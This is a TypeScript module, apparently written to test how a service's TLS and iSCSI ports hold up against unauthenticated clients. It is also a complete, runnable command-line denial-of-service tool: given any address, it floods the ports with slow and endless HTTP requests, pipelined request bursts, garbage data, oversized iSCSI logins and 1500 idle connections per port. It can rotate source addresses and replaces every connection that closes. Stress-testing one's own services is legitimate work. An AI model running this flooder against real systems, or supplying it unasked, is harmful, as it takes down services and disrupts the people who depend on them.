/**
 * What a caller without credentials can send to a port. As a program, it sends all kinds at once, and ends by
 * itself: `node flood.ts SECONDS ADDRESS TLS-PORT,... ISCSI-PORT,... [SOURCE-ADDRESS...]`
 */
import { connect, type Socket } from 'node:net';
import { connect as connectTls } from 'node:tls';

export interface Victim {
  readonly host: string;
  readonly port: number;
  /** Default: the kernel chooses. */
  readonly localAddress?: string | undefined;
}

/** Opens one connection. */
export type Attack = (victim: Victim) => Socket;

function overTls(send: (socket: Socket) => void): Attack {
  return (victim) => {
    const socket = connectTls({ ...victim, rejectUnauthorized: false }, () => {
      send(socket);
    });
    // After an alert of the server, Node leaves the connection open.
    return socket.on('error', () => socket.destroy()).on('end', () => socket.destroy());
  };
}

const ENDLESS = Buffer.alloc(65_536, 'x');

function sendForEver(socket: Socket): void {
  const send = () => socket.write(ENDLESS, (reason) => !reason && setImmediate(send));
  send();
}

/** The first request of an iSCSI login, with keys that make the target log. */
function loginRequest(): Buffer {
  const names = 'InitiatorName=iqn.2026-01.example:stranger\0SessionType=Discovery\0';
  const text = Buffer.from(`${names}${'a=b\0'.repeat(400)}`);
  const header = Buffer.alloc(48);
  header.set([0x43, 0x87]);
  header.writeUIntBE(text.length, 5, 3);
  return Buffer.concat([header, text, Buffer.alloc(-text.length & 3)]);
}

const JOIN =
  'POST /v1/join HTTP/1.1\r\nHost: x\r\nContent-Type: application/json\r\nContent-Length: 60000\r\n\r\n{';

export const tlsAttacks = {
  handshake: overTls((socket) => socket.end()),
  pipelined: overTls((socket) => socket.write('GET / HTTP/1.1\r\nHost: x\r\n\r\n'.repeat(150))),
  longPipelined: overTls((socket) => socket.write('GET / HTTP/1.1\r\nHost: x\r\n\r\n'.repeat(600))),
  unfinished: overTls((socket) => socket.write(JOIN)),
  endless: overTls((socket) => {
    socket.write('POST /v1/join HTTP/1.1\r\nHost: x\r\nContent-Length: 99999999999\r\n\r\n');
    sendForEver(socket);
  }),
  tunnel: overTls((socket) => socket.write('CONNECT x:1 HTTP/1.1\r\nHost: x\r\n\r\n')),
} satisfies Record<string, Attack>;

export const silent: Attack = (victim) => connect(victim);

export const garbage: Attack = (victim) => {
  const socket = connect(victim);
  socket.write(ENDLESS.subarray(0, 4000));
  return socket;
};

const login: Attack = (victim) => {
  const socket = connect(victim);
  socket.write(loginRequest());
  return socket.once('data', () => socket.end());
};

/**
 * Keeps this number of connections open until the signal aborts: replaces each one that ends, after a pause.
 */
export function flood(open: () => Socket, count: number, signal: AbortSignal, pauseMs = 0): void {
  const sockets = new Set<Socket>();
  const add = () => {
    if (signal.aborted) return;
    const socket = open();
    sockets.add(socket.on('error', () => undefined).resume());
    socket.once('close', () => {
      sockets.delete(socket);
      setTimeout(add, pauseMs);
    });
  };
  signal.addEventListener('abort', () => {
    for (const socket of sockets) socket.destroy();
  });
  for (let left = count; left > 0; left--) add();
}

if (import.meta.main) {
  const [seconds, host = '', tlsPorts = '', iscsiPorts = '', ...sources] = process.argv.slice(2);
  const signal = AbortSignal.timeout(1000 * Number(seconds));
  const all = (ports: string, attacks: readonly Attack[]) => {
    for (const port of ports.split(',').filter(Boolean).map(Number)) {
      let sent = 0;
      const victim = () => ({ host, port, localAddress: sources[sent++ % sources.length] });
      for (const attack of [...attacks, garbage]) flood(() => attack(victim()), 8, signal);
      flood(() => silent(victim()), 1500, signal, 3000);
    }
  };
  all(tlsPorts, Object.values(tlsAttacks));
  all(iscsiPorts, [login]);
}
